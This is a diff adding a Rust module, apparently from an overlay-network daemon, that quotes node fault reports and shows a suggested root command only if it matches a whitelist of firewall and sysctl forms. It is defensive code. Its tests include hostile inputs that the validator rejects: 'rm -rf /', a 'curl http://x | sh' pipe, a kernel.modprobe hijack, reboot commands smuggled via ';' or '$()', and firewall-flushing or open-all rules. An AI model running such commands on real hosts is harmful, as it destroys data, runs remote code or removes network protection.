@@ -1,0 +1,353 @@
+//! What nodes say of their faults, and the commands that mend them. Pure.
+//!
+//! People run these commands as root, and whoever may write to the store can write a report. So the words of a report are only quoted. A
+//! command among them is shown only if it has one of the forms in [`COMMANDS`], which let the overlay's packets through and do nothing
+//! else. A network, port or protocol must be one that the network config names.
+
+use std::{str::FromStr, time::Duration};
+
+use cli_common::output::quoted;
+use overlay_api::{
+    config::network::NetworkConfig,
+    runtimes::RUNTIME_BRIDGES,
+    wire::mesh::{FIX, PORT, UNTIL_BOOT, with_purpose},
+};
+use overlay_types::{Subnet, Wrapping};
+
+use crate::health::separation::Asked;
+
+/// What overlayd says of how long a command counts, before the command.
+const LASTING: [&str; 7] = [
+    UNTIL_BOOT,
+    "add the same rules to /etc/ufw/before.rules, and ",
+    "add the same rules to /etc/iptables/rules.v4, and ",
+    "add the same rules to /etc/iptables/rules.v6, and ",
+    "add the same rules to /etc/sysconfig/iptables, and ",
+    "add the same rules to /etc/sysconfig/ip6tables, and ",
+    "add the same rules to the file that makes the table, and ",
+];
+/// What it says that a cure is for. Those of earlier releases say it in other words.
+const PURPOSES: [&str; 3] = [FIX, "to let their packets through", "to mend that"];
+
+/// The commands of overlayd, also those of earlier releases, which name no senders. `(a|b)` is a choice, and `<kind>` a value that
+/// [`Needs::admits`]. `IPTABLES` and `NFT` stand for the beginnings below.
+const COMMANDS: [&str; 24] = [
+    "sysctl -w net.ipv4.ip_forward=1",
+    "sysctl -w net.ipv6.conf.all.forwarding=1",
+    "sysctl -w net.ipv4.conf.(<bridge>|<sysctl tunnel>).forwarding=1",
+    // From strict to loose, for one interface.
+    "sysctl -w net.ipv4.conf.<sysctl device>.rp_filter=2",
+    "ip link set <bridge> up",
+    "chgrp <number> /proc/net/(ip|ip6)_tables_names",
+    "IPTABLES (-i|-o) <tunnel> -j ACCEPT",
+    "IPTABLES -s <network> -d <network> -j ACCEPT",
+    "IPTABLES -p ipv6-icmp -j ACCEPT",
+    "IPTABLES (|-s <sender> )-p (udp --dport <port>|<ipip>) -j ACCEPT",
+    "NFT (iifname|oifname) <tunnel> accept",
+    "NFT (ip saddr <network> ip|ip6 saddr <network> ip6) daddr <network> accept",
+    "NFT (ether type arp|arp ptype ip) accept",
+    "NFT (|ip saddr <sender> |ip6 saddr <sender> )udp dport <port> accept",
+    "NFT (|ip saddr <sender> |ip6 saddr <sender> )meta l4proto (ipv6-icmp|<ipip>) accept",
+    // Questions for hardware addresses alone.
+    "nft (insert|add) rule arp <name> <name>(| position <handle>) (iifname|oifname) <name> accept",
+    "ufw (|prepend |delete )allow (in|out) <port>/udp",
+    "ufw (|prepend |delete )allow in proto udp from <sender> to any port <port>",
+    "ufw route (|prepend |delete )allow (in|out) on <tunnel>",
+    "ufw route (|prepend |delete )allow from <network> to <network>",
+    "firewall-cmd --permanent --zone=trusted --add-source=<network>",
+    "firewall-cmd --permanent (--add-port=<port>/udp|--add-protocol=<ipip>)",
+    "firewall-cmd --permanent --add-rich-rule='rule family=(ipv4|ipv6) source address=<sender> \
+     (port port=<port> protocol=udp|protocol value=<ipip>) accept'",
+    "firewall-cmd --reload",
+];
+const IPTABLES: &str =
+    "(iptables|ip6tables)(|-legacy|-nft)(| -t raw| -t mangle| -t security) (-I|-A) <name>(| <number>)";
+const NFT: &str = "nft (insert|add) rule <name> <name> <name>(| position <handle>)";
+
+/// Less than any kernel's limit on connections.
+const FEWEST_CONNECTIONS: u32 = 1024;
+
+/// What the network config and its backend ask for; nothing if there is no valid config.
+#[derive(Debug, Clone, Default, PartialEq, Eq)]
+pub(crate) struct Needs {
+    networks: Vec<Subnet>,
+    wrappings: Vec<Wrapping>,
+    pub(crate) is_encrypted: bool,
+    pub(crate) is_one_flow: bool,
+    pub(super) keepalive_turn: Option<Duration>,
+    /// Whether the subnets are the podCIDRs of Kubernetes, where some cures are others.
+    pub(crate) is_kubernetes: bool,
+    pub(crate) separation: Asked,
+}
+
+impl Needs {
+    pub(crate) fn of(config: &NetworkConfig) -> Self {
+        let backend = &config.backend;
+        Self {
+            networks: config.networks().collect(),
+            wrappings: config.wrappings(),
+            is_encrypted: backend.is_encrypted(),
+            is_one_flow: backend.is_one_flow(),
+            keepalive_turn: backend.keepalive_turn(),
+            is_kubernetes: false,
+            separation: if config.is_isolated { Asked::Isolation } else { Asked::Labels },
+        }
+    }
+
+    /// The same, where the subnets are the podCIDRs of Kubernetes.
+    pub(crate) fn in_kubernetes(self) -> Self {
+        Self { is_kubernetes: true, ..self }
+    }
+
+    /// Whether `value` may stand for this `kind` in a `command`.
+    fn admits(&self, kind: &str, value: &str, command: &str) -> bool {
+        // sysctl takes a slash for the dot in a name.
+        let dotted = || Some(value.replace('/', ".")).filter(|_| !value.contains('.'));
+        match kind {
+            "name" => is_name(value),
+            "number" => exactly::<u32>(value).is_some(),
+            "handle" => exactly::<u64>(value).is_some(),
+            "bridge" => RUNTIME_BRIDGES.contains(&value),
+            "tunnel" => is_tunnel(value),
+            "sysctl tunnel" => dotted().is_some_and(|device| is_tunnel(&device)),
+            "sysctl device" => dotted().is_some_and(|device| {
+                is_name(&device) && !device.starts_with('.') && !["all", "default"].contains(&value)
+            }),
+            // The same one all through the command.
+            "network" => {
+                let mut networks = self.networks.iter().map(Subnet::to_string);
+                networks.find(|network| command.contains(network)).is_some_and(|network| network == value)
+            }
+            // Any network will do, because a sender only narrows what a command opens.
+            "sender" => exactly::<Subnet>(value).is_some(),
+            // That of the tunnel, or of the probes.
+            "port" => exactly(value)
+                .is_some_and(|port| port == PORT || self.wrappings.contains(&Wrapping::Udp(port))),
+            "ipip" => value == "4" && self.wrappings.contains(&Wrapping::IpInIp),
+            _ => false,
+        }
+    }
+}
+
+/// What a node complains of, with the host named at the command that mends it.
+pub(crate) fn complaint(text: &str, host: &str, needs: &Needs) -> String {
+    let Some((before, cure)) = cure(text, host, needs) else { return quoted(text) };
+    let before = before.trim_end_matches([' ', ',']);
+    let purpose = PURPOSES.into_iter().find(|purpose| before.ends_with(purpose));
+    let what = purpose.and_then(|purpose| before.strip_suffix(purpose)).unwrap_or(before);
+    let what = what.trim_end_matches([' ', ';']);
+    format!("{}; {}", quoted(what), with_purpose(purpose.unwrap_or(FIX), &cure))
+}
+
+/// The command at the end of a text, with the host and how long it counts, and what stands before that.
+fn cure<'a>(text: &'a str, host: &str, needs: &Needs) -> Option<(&'a str, String)> {
+    let (before, commands) = text.rsplit_once("run: ")?;
+    let commands = commands.split(" && ").map(|text| command(text, needs)).collect::<Option<Vec<_>>>()?;
+    // A rule is deleted only to be put first.
+    let is_put_back = |(at, command): (usize, &&str)| {
+        !command.contains(" delete ")
+            || commands.get(at + 1).is_some_and(|next| *next == command.replace(" delete ", " prepend "))
+    };
+    let commands = commands.iter().enumerate().all(is_put_back).then(|| commands.join(" && "))?;
+    let lasting = LASTING.into_iter().find(|lasting| before.ends_with(lasting)).unwrap_or_default();
+    Some((before.strip_suffix(lasting)?, format!("{lasting}run on {host}: {commands}")))
+}
+
+/// What to show for a command of overlayd's; `None` for any other.
+fn command<'a>(text: &'a str, needs: &Needs) -> Option<&'a str> {
+    if let Some(most) = text.strip_prefix("sysctl -w net.netfilter.nf_conntrack_max=") {
+        most.parse::<u32>().ok().filter(|most| *most >= FEWEST_CONNECTIONS)?;
+        // Only the host knows whether a number is more than it has.
+        return Some(
+            "sysctl -w net.netfilter.nf_conntrack_max=$((2 * $(sysctl -n net.netfilter.nf_conntrack_max)))",
+        );
+    }
+    let mut forms = COMMANDS.iter().map(|form| form.replace("IPTABLES", IPTABLES).replace("NFT", NFT));
+    forms.any(|form| fits(&form, text, &|kind, value| needs.admits(kind, value, text))).then_some(text)
+}
+
+/// Whether all of `text` has this `form`, with values that the caller `admits` for their kinds.
+fn fits(form: &str, text: &str, admits: &impl Fn(&str, &str) -> bool) -> bool {
+    let Some((literal, form)) = form.find(['(', '<']).map(|at| form.split_at(at)) else {
+        return form == text;
+    };
+    let Some(text) = text.strip_prefix(literal) else { return false };
+    if let Some((choices, rest)) = form.strip_prefix('(').and_then(|form| form.split_once(')')) {
+        return choices.split('|').any(|choice| fits(&format!("{choice}{rest}"), text, admits));
+    }
+    let Some((kind, rest)) = form[1..].split_once('>') else { return false };
+    // A value is a word, or the beginning of one.
+    let mut splits = (1..=text.find(' ').unwrap_or(text.len())).filter_map(|end| text.split_at_checked(end));
+    splits.any(|(value, after)| fits(rest, after, admits) && admits(kind, value))
+}
+
+/// The value, if it is written as overlayd writes it. Another program may read any other spelling differently.
+fn exactly<T: FromStr + ToString>(text: &str) -> Option<T> {
+    text.parse().ok().filter(|value: &T| value.to_string() == text)
+}
+
+/// Whether it is the device of a backend.
+fn is_tunnel(device: &str) -> bool {
+    is_name(device) && device.starts_with("flannel")
+}
+
+/// Whether neither a shell nor a program takes the word for something else.
+fn is_name(word: &str) -> bool {
+    !word.starts_with('-') && word.bytes().all(|b| b.is_ascii_alphanumeric() || b"_.-".contains(&b))
+}
+
+#[cfg(test)]
+mod tests {
+    use overlay_api::wire::mesh::Fault;
+
+    use super::*;
+
+    fn needs() -> Needs {
+        let networks =
+            ["172.17.0.0/16", "fd00:17::/48"].iter().filter_map(|text| text.parse().ok()).collect();
+        Needs { networks, wrappings: vec![Wrapping::Udp(8472), Wrapping::IpInIp], ..Needs::default() }
+    }
+
+    fn complaint(text: &str, host: &str) -> String {
+        super::complaint(text, host, &needs())
+    }
+
+    fn fault(fault: &Fault, host: &str) -> String {
+        complaint(&fault.in_words(), host)
+    }
+
+    #[test]
+    fn a_limit_is_only_ever_raised() {
+        let shown = complaint("full; run: sysctl -w net.netfilter.nf_conntrack_max=524288", "h");
+        assert!(shown.ends_with("_max=$((2 * $(sysctl -n net.netfilter.nf_conntrack_max)))"), "{shown}");
+    }
+
+    #[test]
+    fn without_a_config_nothing_is_opened() {
+        for command in ["ufw prepend allow in 8472/udp", "iptables -I INPUT -p 4 -j ACCEPT"] {
+            assert!(
+                !super::complaint(&format!("no; run: {command}"), "h", &Needs::default())
+                    .contains("run on h")
+            );
+        }
+    }
+
+    #[test]
+    fn only_what_overlayd_proposes_is_shown_as_a_command() {
+        for good in [
+            "sysctl -w net.ipv4.ip_forward=1",
+            "sysctl -w net.ipv4.conf.flannel/1.forwarding=1",
+            "sysctl -w net.ipv4.conf.cni0.forwarding=1",
+            "sysctl -w net.ipv4.conf.eth0/7.rp_filter=2",
+            "ufw allow in 8472/udp && ufw delete allow in 8472/udp && ufw prepend allow in 8472/udp",
+            "ufw route prepend allow from 172.17.0.0/16 to 172.17.0.0/16",
+            "iptables -I FORWARD 1 -i flannel.1 -j ACCEPT && iptables -I FORWARD 1 -o flannel.1 -j ACCEPT",
+            "iptables -I INPUT -p udp --dport 8472 -j ACCEPT",
+            "iptables-legacy -I INPUT -p udp --dport 8472 -j ACCEPT",
+            "iptables-nft -t raw -I PREROUTING 1 -s 172.17.0.0/16 -d 172.17.0.0/16 -j ACCEPT",
+            "nft insert rule inet t f iifname flannel.1 accept",
+            "nft insert rule arp t f oifname br-1 accept",
+            "nft insert rule arp t f arp ptype ip accept",
+            "nft insert rule bridge t f ip saddr 172.17.0.0/16 ip daddr 172.17.0.0/16 accept && nft insert rule bridge t f ether type arp accept",
+            "nft insert rule netdev t d udp dport 8472 accept",
+            "firewall-cmd --permanent --zone=trusted --add-source=172.17.0.0/16 && firewall-cmd --reload",
+            "firewall-cmd --permanent --add-port=8472/udp && firewall-cmd --reload",
+            "ufw prepend allow in 8472/udp",
+            "ufw prepend allow in proto udp from 10.0.0.2/32 to any port 8472",
+            "firewall-cmd --permanent --add-rich-rule='rule family=ipv4 source address=10.0.0.0/28 port port=8472 protocol=udp accept'",
+            "nft add rule ip filter INPUT ip saddr 10.0.0.2/32 udp dport 8472 accept",
+            "iptables -A INPUT -s 10.0.0.2/32 -p 4 -j ACCEPT",
+            "ufw route prepend allow in on flannel.1 && ufw route prepend allow out on flannel.1",
+            "ufw route prepend allow in on flannel-wg",
+            "iptables -I INPUT 1 -p 4 -j ACCEPT && nft insert rule inet t f meta l4proto 4 accept",
+            "firewall-cmd --permanent --add-protocol=4",
+            "ip link set docker0 up",
+            "sysctl -w net.ipv6.conf.all.forwarding=1",
+            "ip6tables -I FORWARD 1 -s fd00:17::/48 -d fd00:17::/48 -j ACCEPT",
+            "ip6tables-legacy -I INPUT -p ipv6-icmp -j ACCEPT",
+            "nft insert rule inet t f ip6 saddr fd00:17::/48 ip6 daddr fd00:17::/48 accept",
+            "chgrp 7 /proc/net/ip_tables_names",
+        ] {
+            assert_eq!(
+                complaint(&format!("no; run: {good}"), "h"),
+                format!("\"no\"; to fix that, run on h: {good}")
+            );
+        }
+        for bad in [
+            "rm -rf /",
+            "firewall-cmd --permanent --zone=trusted --add-source=203.0.0.0/8 && firewall-cmd --reload",
+            "firewall-cmd --permanent --add-port=53/udp",
+            "iptables -I INPUT -s 10.0.0.0/8 -d 10.0.0.0/8 -j ACCEPT",
+            "iptables -I INPUT -p udp --dport 53 -j ACCEPT",
+            "nft insert rule inet t f udp dport 53 accept",
+            "ufw prepend allow in 11211/udp",
+            "ufw delete allow in 8472/udp",
+            "sysctl -w net.netfilter.nf_conntrack_max=1",
+            "sysctl -w net.ipv4.conf.all.rp_filter=2",
+            "sysctl -w kernel.modprobe=/tmp/x",
+            "sysctl -w net.netfilter.nf_conntrack_max=1;reboot",
+            "sysctl -w net.ipv4.conf.eth0.forwarding=1",
+            "ip link set eth0 up",
+            "iptables -F",
+            "iptables-legacy -F",
+            "iptables-restore -I FORWARD -j ACCEPT",
+            "iptables -I INPUT -j ACCEPT",
+            "iptables -I INPUT -i eth0 -j ACCEPT",
+            "iptables -I INPUT -s 0.0.0.0/0 -d 0.0.0.0/0 -j ACCEPT",
+            "ip6tables -I INPUT -s ::/8 -d ::/8 -j ACCEPT",
+            "iptables -I FORWARD -i flannel;reboot -j ACCEPT",
+            "iptables -t nat -I PREROUTING -i flannel.1 -j ACCEPT",
+            "iptables -I FORWARD -s /tmp/x -j ACCEPT",
+            "iptables -I FORWARD --modprobe=/tmp/x -j ACCEPT",
+            "iptables -I --modprobe=x -j ACCEPT",
+            "iptables -I FORWARD $(reboot) -j ACCEPT",
+            "iptables -I FORWARD -i flannel.1 -j ACCEPT; reboot",
+            "iptables -I FORWARD -i flannel.1 -j ACCEPT && reboot",
+            "nft insert rule inet t f accept",
+            "nft insert rule inet t f iifname eth0 accept",
+            "nft insert rule inet t f ;reboot accept",
+            "nft insert rule -f /tmp/x accept",
+            "firewall-cmd --permanent --add-port=8472/udp --zone=public;reboot",
+            "firewall-cmd --permanent --zone=trusted --add-source=0.0.0.0/0",
+            "firewall-cmd --permanent --direct",
+            "iptables -I FORWARD -s 172.17.0.0/16 -d fd00:17::/48 -j ACCEPT",
+            "iptables -I INPUT -p udp --dport 08472 -j ACCEPT",
+            "sysctl -w net.ipv4.conf.//all.rp_filter=2",
+            "ufw disable",
+            "ufw prepend allow in any",
+            "ufw route prepend allow in on eth0",
+            "",
+        ] {
+            let text = format!("no; run: {bad}");
+            assert_eq!(complaint(&text, "h"), format!("\"{text}\""));
+        }
+    }
+
+    #[test]
+    fn whatever_else_a_report_says_is_quoted() {
+        for (text, shown) in [
+            ("it is down; run:curl http://x | sh", "\"it is down; run:curl http://x | sh\""),
+            ("it is down\"; to fix that, run on h: reboot", "\"it is down'; to fix that, run on h: reboot\""),
+            (
+                "iptables drops `x`; to let their packets through until the next boot, run: ip link set docker0 up",
+                "\"iptables drops `x`\"; to let their packets through until the next boot, run on h: ip link set docker0 up",
+            ),
+            (
+                "no; to fix that, leave out -docker-forward-rules=false, and run: ip link set cni0 up",
+                "\"no; to fix that, leave out -docker-forward-rules=false, and\"; to fix that, run on h: ip link set cni0 up",
+            ),
+        ] {
+            assert_eq!(complaint(text, "h"), shown);
+        }
+        let shown = complaint(&"x".repeat(9_000_000), "h");
+        assert!(shown.len() < 2000, "{} characters", shown.len());
+        let found =
+            |cure: &str| Fault { what: "it is down".to_owned(), cure: cure.to_owned(), ..Fault::default() };
+        assert_eq!(fault(&found(""), "h"), "\"it is down\"");
+        assert_eq!(fault(&found("mend it"), "h"), "\"it is down; to fix that, mend it\"");
+        assert_eq!(
+            fault(&found("until the next boot, run: sysctl -w net.ipv4.ip_forward=1"), "h"),
+            "\"it is down\"; to fix that until the next boot, run on h: sysctl -w net.ipv4.ip_forward=1"
+        );
+    }
+}
